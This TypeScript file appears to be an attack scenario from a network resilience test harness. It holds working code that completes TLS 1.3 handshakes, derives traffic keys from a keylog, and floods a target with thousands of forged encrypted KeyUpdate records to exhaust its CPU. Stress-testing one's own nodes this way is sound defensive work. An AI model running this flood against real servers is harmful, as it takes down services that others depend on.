// One address finishes handshakes, and then sends nothing but TLS 1.3 key updates. Each has 27
// bytes, makes the node derive two keys, and asks for an answer, which the attacker never reads.
//
// Must hold: the network carries on as if nothing were happening (spec N4).

import { createCipheriv, createHmac } from "node:crypto";
import { Duplex } from "node:stream";
import { setImmediate as yieldTurn } from "node:timers/promises";
import { type Attack, megabytes, type Scene } from "../harness/scene.js";

const CONNECTIONS = 12;
/** The message with `update_requested`, and then the type of a handshake record (RFC 8446). */
const KEY_UPDATE = Buffer.of(24, 0, 0, 1, 1, 22);
const RECORD_HEADER = Buffer.of(23, 3, 3, 0, KEY_UPDATE.length + 16);
const UPDATES_PER_WRITE = 1000;

export const keyUpdates: Attack = {
  name: "key-updates",
  summary: "One address sends TLS key updates, and nothing else",
  async run(scene: Scene) {
    const writes = scene.isShort ? 5 : 100;
    const sent = await Promise.all(Array.from({ length: CONNECTIONS }, () => flood(scene, writes)));
    const bytes = sent.reduce((sum, each) => sum + each);
    scene.mustHappen(bytes > 0, "the attacker could not connect");
    await scene.sleepSlots(scene.slots);
    return `sent ${megabytes(bytes)} of key updates`;
  },
};

/** Node cannot send key updates, so after the handshake this writes its own records. */
async function flood(scene: Scene, writes: number): Promise<number> {
  const plain = scene.plainSocket(scene.target.settings.endpoint);
  const socket = new Duplex({
    read() {},
    write: (data, _, done) => plain.write(data, () => done()),
  });
  plain.on("data", (data) => socket.push(data)).on("close", () => socket.destroy());
  let secret: Buffer = Buffer.alloc(0);
  const secure = await scene.tlsSocket({ socket, ciphers: "TLS_AES_128_GCM_SHA256" }, (line) => {
    const [label, , hex] = line.trim().split(" ");
    if (label === "CLIENT_TRAFFIC_SECRET_0") secret = Buffer.from(hex, "hex");
  });
  if (!secure) return 0;
  // The end of the handshake must be on the wire first.
  await scene.sleepSlots(0.2);
  plain.pause();

  let bytes = 0;
  for (let write = 0; write < writes && plain.writable; write++) {
    const records = [];
    for (let update = 0; update < UPDATES_PER_WRITE; update++) {
      records.push(firstRecordUnder(secret));
      secret = expand(secret, "traffic upd", 32);
    }
    const burst = Buffer.concat(records);
    plain.write(burst);
    bytes += burst.length;
    await yieldTurn();
  }
  return bytes;
}

function firstRecordUnder(secret: Buffer): Buffer {
  const cipher = createCipheriv("aes-128-gcm", expand(secret, "key", 16), expand(secret, "iv", 12));
  cipher.setAAD(RECORD_HEADER);
  return Buffer.concat([
    RECORD_HEADER,
    cipher.update(KEY_UPDATE),
    cipher.final(),
    cipher.getAuthTag(),
  ]);
}

/** HKDF-Expand-Label, with no context. */
function expand(secret: Buffer, label: string, length: number): Buffer {
  const name = Buffer.from(`tls13 ${label}`);
  const info = Buffer.concat([Buffer.of(0, length, name.length), name, Buffer.of(0, 1)]);
  return createHmac("sha256", secret).update(info).digest().subarray(0, length);
}
